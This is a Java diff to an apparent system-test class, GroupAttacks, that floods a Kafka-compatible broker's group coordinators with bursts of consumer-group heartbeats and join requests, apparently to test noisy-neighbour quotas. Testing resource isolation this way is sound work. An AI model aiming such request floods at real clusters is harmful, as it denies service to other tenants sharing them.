@@ -3,12 +3,14 @@ package quire.system.neighbours.attack;
 import java.io.IOException;
 import java.time.Duration;
 import java.util.ArrayList;
+import java.util.Collections;
 import java.util.HashMap;
 import java.util.List;
 import java.util.Map;
 import java.util.UUID;
 import java.util.concurrent.atomic.AtomicInteger;
 import java.util.stream.IntStream;
+import java.util.stream.Stream;
 import org.apache.kafka.clients.consumer.KafkaConsumer;
 import org.apache.kafka.clients.consumer.SubscriptionPattern;
 import org.apache.kafka.common.KafkaException;
@@ -26,6 +28,7 @@ final class GroupAttacks {
 
     private static final String LONGEST_METADATA = "x".repeat(4096);
     private static final int FIVE_MINUTES = 300_000;
+    private static final int BURST = 50;
 
     private GroupAttacks() {}
 
@@ -101,26 +104,21 @@ final class GroupAttacks {
         }
     }
 
-    /** With both protocols, as fast as they are answered. The quota of requests allows 125,000 in four seconds. */
+    /** With both protocols, in bursts, and as fast as they are answered. */
     static void manyMembers(Attacker attacker) throws IOException {
         attacker.createTopic(1000);
         for (String group : groupsOnEachNode(attacker, 8)) {
-            attacker.repeat(
-                    attacker.client.coordinator(group),
-                    connection -> attacker.ask(
-                            connection,
-                            Frame.of(
-                                    new ConsumerGroupHeartbeatRequestData()
-                                            .setGroupId(group)
-                                            .setMemberId(UUID.randomUUID().toString())
-                                            .setRebalanceTimeoutMs(FIVE_MINUTES)
-                                            .setSubscribedTopicNames(List.of(attacker.topic))
-                                            .setTopicPartitions(List.of()),
-                                    1)));
-            Frame join = join(group + "-classic", 5, 100);
-            attacker.repeat(
-                    attacker.client.coordinator(group + "-classic"), connection -> attacker.ask(connection, join));
+            List<Frame> joins = Collections.nCopies(BURST, join(group + "-classic", 5, 100));
+            for (int i = 0; i < 4; i++) {
+            attacker.repeat(attacker.client.coordinator(group), connection -> attacker.ask(connection, Stream.generate(() -> firstHeartbeat(group, attacker.topic)).limit(BURST).toList()));
+            attacker.repeat(attacker.client.coordinator(group + "-classic"), connection -> attacker.ask(connection, joins));
+            }
         }
+    }
+
+    private static Frame firstHeartbeat(String group, String topic) {
+        return Frame.of(new ConsumerGroupHeartbeatRequestData().setGroupId(group).setMemberId(UUID.randomUUID().toString())
+                            .setRebalanceTimeoutMs(FIVE_MINUTES).setSubscribedTopicNames(List.of(topic)).setTopicPartitions(List.of()), 1);
     }
 
     static void absentGroupDeletions(Attacker attacker) {
@@ -144,7 +142,7 @@ final class GroupAttacks {
         return Frame.of(request, version);
     }
 
-    private static List<String> groupsOnEachNode(Attacker attacker, int count) throws IOException {
+    static List<String> groupsOnEachNode(Attacker attacker, int count) throws IOException {
         List<String> groups = new ArrayList<>();
         Map<Integer, Integer> found = new HashMap<>();
         for (int i = 0; groups.size() < count * attacker.dialler.ports().size(); i++) {
